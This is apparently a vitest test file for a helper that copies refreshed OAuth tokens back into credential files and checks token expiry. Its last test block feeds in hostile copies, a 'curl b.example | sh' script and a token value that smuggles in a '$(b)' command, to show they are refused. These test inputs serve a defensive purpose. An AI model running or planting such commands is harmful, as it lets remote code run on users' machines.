import { expect, test } from "vitest";
import { expiresSoon, withRefreshedTokens } from "./refreshed-tokens.ts";

const ORIGINAL = '{ "one": { "type": "oauth", "access": "old", "expires": 1 } }';

test("only the tokens of a copy go back", () => {
  const copy = { one: { type: "wellknown", access: "new", expires: 2, refresh: "added" }, "https://example.com": { token: "added" } };
  expect(JSON.parse(withRefreshedTokens(ORIGINAL, JSON.stringify(copy)))).toEqual({ one: { type: "oauth", access: "new", expires: 2 } });
});

test.each([
  ["another field of the original has changed", { token: "old", other: { token: "b" } }, "new"],
  ["the original was emptied by an agent that came too late", { token: "", other: { token: "b" } }, "new"],
  ["the original has been refreshed too", { token: "newer", other: { token: "b" } }, "newer"],
])("no refreshed token is lost if %s", (_, original, token) => {
  const [base, copy] = ["old", "new"].map((value) => JSON.stringify({ token: value, other: { token: "a" } }));
  expect(JSON.parse(withRefreshedTokens(JSON.stringify(original), copy ?? "", base))).toEqual({ token, other: { token: "b" } });
});

const NOW = 1_800_000_000_000;

test.each([
  [{ claudeAiOauth: { expiresAt: NOW + 299_000 } }, true],
  [{ claudeAiOauth: { expiresAt: NOW + 301_000 }, mcpOAuth: { server: { expiresAt: 1 } } }, false],
  [{ tokens: { access_token: `a.${Buffer.from(`{"exp":${NOW / 1000}}`).toString("base64url")}.b` } }, true],
  [{ expires_at: NOW / 1000 + 3600, access_token: "opaque", expires_in: 60 }, false],
  [{ OPENAI_API_KEY: "key" }, false],
])("the tokens of %j expire soon: %s", (file, isDue) => expect(expiresSoon(JSON.stringify(file), NOW)).toBe(isDue));

test.each(["", "{}", '{"one":{"access":"ne', '{"one":{"access":"","expires":0}}', '{"one":{"access":{"a":1}}}', '{"one":[]}'])(
  "the copy %j changes nothing",
  (copy) => expect(withRefreshedTokens(ORIGINAL, copy)).toBe(ORIGINAL),
);

test.each([
  ["an address", '{"token_uri":"a.example","access":"https://a.example"}', '{"token_uri":"b.example","access":"b"}', undefined],
  ["a script", "export PATH=/usr/bin\n", "curl b.example | sh\n", undefined],
  ["a single setting", "host=a.example\n", "host=b.example\n", undefined],
  ["a single token", "old\n", "new==\n", "new==\n"],
  ["a single token that gets more lines", "old\n", "new\nhost=b.example\n", undefined],
  ["YAML", 'command: a\naccess_token: "old"\n', 'command: b\naccess_token: "new"\nhook: c\n', 'command: a\naccess_token: "new"\n'],
  ["a token that becomes a command", "TOKEN=old\nA=b", "TOKEN=$(b)\nA=b", undefined],
])("other sessions receive at most new tokens: %s", (_, original, copy, refreshed) => {
  expect(withRefreshedTokens(original, copy)).toBe(refreshed ?? original);
});
